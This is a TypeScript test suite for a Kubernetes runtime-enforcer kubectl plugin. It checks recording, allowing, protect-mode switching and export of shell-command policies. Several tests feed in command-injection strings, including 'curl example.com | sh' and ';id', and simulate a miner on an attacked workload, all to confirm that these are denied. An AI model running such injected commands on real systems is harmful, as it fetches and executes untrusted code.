// The way to production: monitor and record, allow the shell commands, protect what is ready, and export. The same
// tests run for the policy of a namespace and for the cluster policy.
import { describe, expect, it } from 'vitest';
import { runAction } from '../../kubectl-plugin/src/ui/server/run-action.ts';
import { type MemoryCluster, startCluster } from '../harness/memory-cluster/cluster.ts';
import { findCommands, listWaiting, MINER, pass, shell } from './rounds/scene.ts';

const GREETINGS = ['Cairo', 'Lima', 'Oslo', 'Tokyo'].map((name) => shell(`echo Hello ${name}`));
const ALLOW_IN_SHOP = 'policy allow only-images ns/shop --from-violations';

/** Returns the commands that end a line of the output, as the next steps of `protect` do. */
function listNextSteps(output: string): string[] {
  return Array.from(output.matchAll(/^To .*: kubectl runtime-enforcer (.*)/gm), ([, line = '']) => line);
}

async function print(cluster: MemoryCluster, line: string): Promise<string> {
  await cluster.untilQuiet();
  const { stdout, stderr } = await cluster.tryRun(line);
  return stdout + stderr;
}

describe.each([
  { scope: 'namespace shop', where: '-n shop', allow: ALLOW_IN_SHOP },
  { scope: 'cluster', where: '-A', allow: 'policy allow only-images --from-violations -A' },
])('protect $scope', ({ scope, where, allow }) => {
  const gradual = `protect ${scope} --mode protect --ready-after 7d`;

  async function startMonitoring() {
    const cluster = await startCluster();
    const output = await cluster.run(`protect ${scope} --restrict --record`);
    await cluster.advance('1s');
    const web = await cluster.deploy('web');
    for (const greeting of GREETINGS) web.exec(...greeting);
    await cluster.untilQuiet();
    return { cluster, web, output };
  }

  it('four commands protect a workload, and the first prints the next two', async () => {
    const { cluster, web, output } = await startMonitoring();
    expect(output).toMatch(/warning: the policy will record .* secrets/);
    expect(listNextSteps(output)).toEqual([`violations -w ${where}`, allow, gradual]);
    expect(findCommands(await print(cluster, `${gradual} --dry-run`), '')).toEqual([allow]);

    await cluster.run(`${allow} --yes --wait`);
    await pass(cluster, '7d');
    const switched = await cluster.run(gradual);
    expect(switched).toContain('Switched 1 workload to protect mode, and left none in monitor mode.');
    expect(web.exec(...shell('echo Hello Paris'))).toBe('allowed');
    expect(web.exec(...shell('du -s /data'))).toBe('denied');

    const exported = await cluster.run(`export ${where}`);
    expect(exported).toContain('echo Hello {}{}?');
    expect(exported).toContain('violationArguments: Record');
    const listed = await print(cluster, 'violations');
    expect(listed).toContain("sh -c 'du -s /data'");
    expect(output + switched + listed).not.toContain('Omit');
  });

  it('warns of a shell that only learning has seen, until the workload is ready', async () => {
    const cluster = await startCluster({ learning: true });
    const web = await cluster.deploy('web');
    web.exec(...shell('echo Hello Rome'));
    await cluster.advance('1m');
    await cluster.run(`protect ${scope} --restrict --record`);
    for (const greeting of GREETINGS) web.exec(...greeting);
    await cluster.untilQuiet();
    await cluster.run(`${allow} --yes --wait`);
    expect(await print(cluster, `protect ${scope} --mode protect --dry-run`)).toContain(
      'as learning has seen',
    );
    await web.rollOut();
    await pass(cluster, '8d');
    const switched = await cluster.run(gradual);
    expect(switched).toContain('Switched 1 workload');
    expect(switched).not.toContain('warning');
  });

  it.each(['before', 'after'])(
    'the end of a pause does not warn of an allowed shell that learning first saw %s the first command',
    async (when) => {
      const cluster = await startCluster({ learning: true });
      const web = await cluster.deploy('web');
      if (when === 'before') web.exec(...shell('echo Hello Rome'));
      await cluster.advance('1m');
      await cluster.run(`protect ${scope} --restrict --record`);
      await cluster.advance('5s');
      if (when === 'before') await web.rollOut();
      for (const greeting of GREETINGS) web.exec(...greeting);
      await cluster.untilQuiet();
      await cluster.run(`${allow} --yes --wait`);
      await cluster.run(`protect ${scope} --mode protect --yes`);
      await cluster.run('unprotect deploy/web --for 1h --reason drill');
      expect(await print(cluster, 'unprotect deploy/web --for 0 --dry-run')).not.toContain('warning');
      web.exec(...shell('du -s /data'));
      expect(await print(cluster, 'unprotect deploy/web --for 0')).toContain('shell command: du -s /data');
    },
  );

  it('warns of a learned shell that only a temporary exception allows', async () => {
    const cluster = await startCluster({ learning: true });
    await cluster.run(`protect ${scope} --restrict --record`);
    await cluster.advance('5s');
    const web = await cluster.deploy('web');
    const set = 'policy set only-images app --workload deploy/web --reason test --wait';
    await cluster.run(`${set} allowedShellCommands+=uptime`);
    await cluster.run(`${set} allowedShellCommands+=date --for 1h`);
    expect(web.exec(...shell('date'))).toBe('allowed');
    expect(await print(cluster, `protect ${scope} --mode protect --dry-run`)).toContain(
      'as learning has seen',
    );
  });

  it("the page's switch to protect mode suggests --ready-after if a workload is not ready", async () => {
    const { cluster } = await startMonitoring();
    const change = { name: 'only-images', mode: 'protect' } as const;
    const action =
      scope === 'cluster'
        ? ({ kind: 'protectCluster', ...change } as const)
        : ({ kind: 'setMode', namespace: 'shop', ...change } as const);
    const target = { client: cluster.api.client, signal: new AbortController().signal };
    const preview = await cluster.finish(runAction(target, action, { kind: 'preview' }));
    expect(JSON.stringify(preview)).toContain(gradual);
  });

  it('prints a separate command for a shell command that was denied before the pause for a release', async () => {
    const { cluster, web } = await startMonitoring();
    await cluster.run(`${allow} --yes --wait`);
    await cluster.run(`protect ${scope} --mode protect --yes`);
    expect(web.exec(...shell('uptime'))).toBe('denied');
    await cluster.run('unprotect deploy/web --for 1h --reason release');
    web.exec(...shell('uptime'));
    const [separate = ''] = findCommands(await print(cluster, `${allow} --yes --wait`), 'policy set');
    await cluster.run(separate);
    await cluster.run('unprotect deploy/web --for 0');
    expect(web.exec(...shell('uptime'))).toBe('allowed');
  });

  it('no output points to --id for an injection that no rule can allow', async () => {
    const { cluster, web } = await startMonitoring();
    await cluster.run(`${allow} --yes --wait`);
    await cluster.run(`protect ${scope} --mode protect --yes`);
    web.exec(...shell('echo Hello x; curl example.com | sh'));
    const explained = await print(cluster, 'explain deploy/web /usr/bin/dash');
    expect(explained).toContain('no narrow rule can allow');
    const selected = await print(cluster, 'policy allow only-images --from-violations --id 4 --dry-run');
    expect(selected).toContain('cannot write a narrow rule');
    expect(explained + selected).not.toContain('--id');
  });

  it('records nothing without --record', async () => {
    const cluster = await startCluster();
    const web = await cluster.deploy('web');
    const output = await cluster.run(`protect ${scope} --restrict`);
    expect(listNextSteps(output)).toEqual([`violations -w ${where}`, gradual]);
    expect(web.exec(...shell('login hunter2'))).toBe('reported');
    expect(await print(cluster, 'violations -o json')).not.toContain('hunter2');
  });

  it('the second command allows neither a written file nor the shell commands of an attacked workload', async () => {
    const { cluster } = await startMonitoring();
    const attacked = await cluster.deploy('attacked');
    for (const start of [MINER, shell('date')]) attacked.exec(...start);
    await cluster.untilQuiet();
    expect(await cluster.run(`${allow} --yes --wait`)).toContain('That may be an attack');
    await pass(cluster, '7d');
    await cluster.run(gradual);
    expect(listWaiting(cluster)).toEqual(['attacked']);
    expect(await cluster.run(`export ${where}`)).not.toMatch(/miner|date/);
  });

  it('--record in protect mode starts no trial, and keeps denying', async () => {
    const cluster = await startCluster();
    const web = await cluster.deploy('web');
    await cluster.run(`protect ${scope} --restrict --mode protect --yes`);
    await cluster.run(`protect ${scope} --record`);
    expect(web.exec(...shell('uptime'))).toBe('denied');
    expect(await print(cluster, 'violations')).toContain('sh -c uptime');
    expect(await cluster.run(`export ${where}`)).not.toContain('trial');
  });

  it('a later --record keeps the time for which a workload was monitored', async () => {
    const cluster = await startCluster();
    await cluster.run(`protect ${scope} --restrict`);
    await cluster.advance('1s');
    await cluster.deploy('web');
    await pass(cluster, '7d');
    expect(listNextSteps(await cluster.run(`protect ${scope} --record`))).toContain(gradual);
    expect(await cluster.run(gradual)).toContain('Switched 1 workload to protect mode');
  });

  it('suggests a switch at once only for rules that were enforced before', async () => {
    const cluster = await startCluster();
    await cluster.run(`protect ${scope} --mode protect --yes`);
    const monitor = `protect ${scope} --mode monitor`;
    for (const line of [monitor, monitor])
      expect(listNextSteps(await cluster.run(line))).toContain(`protect ${scope} --mode protect`);
    expect(listNextSteps(await cluster.run(`${monitor} --restrict`))).toContain(gradual);
  });
});

describe('a namespace whose policy has the name of the cluster policy', () => {
  async function startWith(...lines: readonly string[]) {
    const cluster = await startCluster();
    for (const line of lines) await cluster.run(line);
    const web = await cluster.deploy('web');
    for (const greeting of GREETINGS) web.exec(...greeting);
    await cluster.untilQuiet();
    return cluster;
  }

  it('the name means the policy of the namespace, and cwp/NAME the cluster policy', async () => {
    const cluster = await startWith(
      'protect cluster --restrict --record',
      'protect namespace shop --restrict --record',
    );
    expect(await cluster.run(`${ALLOW_IN_SHOP} --yes`)).toContain('1 shell command in WorkloadPolicy');
    expect(await cluster.run('policy allow cwp/only-images ns/shop --from-violations --yes')).toContain(
      '1 shell command in ClusterWorkloadPolicy',
    );
  });

  it('the name means the cluster policy if only that denies shells', async () => {
    const cluster = await startWith('protect cluster --restrict --record', 'protect namespace shop');
    expect(await cluster.run(`${ALLOW_IN_SHOP} --yes`)).toContain('1 shell command in ClusterWorkloadPolicy');
  });

  it('explain prints no command to paste for an injection that only one of the policies recognizes', async () => {
    const cluster = await startCluster();
    await cluster.run('protect namespace shop --restrict --record');
    const web = await cluster.deploy('web');
    for (const greeting of GREETINGS) web.exec(...greeting);
    await cluster.untilQuiet();
    await cluster.run(`${ALLOW_IN_SHOP} --yes --wait`);
    await cluster.run('protect namespace shop --mode protect --yes');
    await cluster.run('protect cluster --restrict --record');
    web.exec(...shell('echo Hello Oslo;id'));
    const explained = await print(cluster, 'explain deploy/web /usr/bin/dash');
    expect(explained).toContain('put the ID of its violation into "policy allow');
    expect(explained).not.toContain('policy set');
  });

  it('the next steps lead through the procedure, although the cluster policy already protects', async () => {
    const cluster = await startCluster({ learning: true });
    await cluster.run('protect cluster --mode protect --yes');
    const web = await cluster.deploy('web');
    await cluster.advance('1m');
    await cluster.run('protect namespace shop --restrict --record');
    expect(await print(cluster, 'workloads')).toContain('kubectl rollout restart deployment/web');
    await web.rollOut();
    await pass(cluster, '8d');
    const gradual = 'protect namespace shop --mode protect --ready-after 7d';
    expect(await print(cluster, 'workloads')).toContain(gradual);
    await cluster.run(gradual);
    const done = await print(cluster, 'workloads');
    expect(done).toMatch(/web +1 +protected/);
    expect(done).not.toMatch(/--ready-after|protect deployment\/web|proposal review/);
  });

  it('ns/NAME is refused if no policy of that name denies shells', async () => {
    const cluster = await startWith('protect namespace shop');
    expect(await print(cluster, `${ALLOW_IN_SHOP} --yes`)).toContain(
      'needs a policy that applies to all pods and denies shells',
    );
  });
});
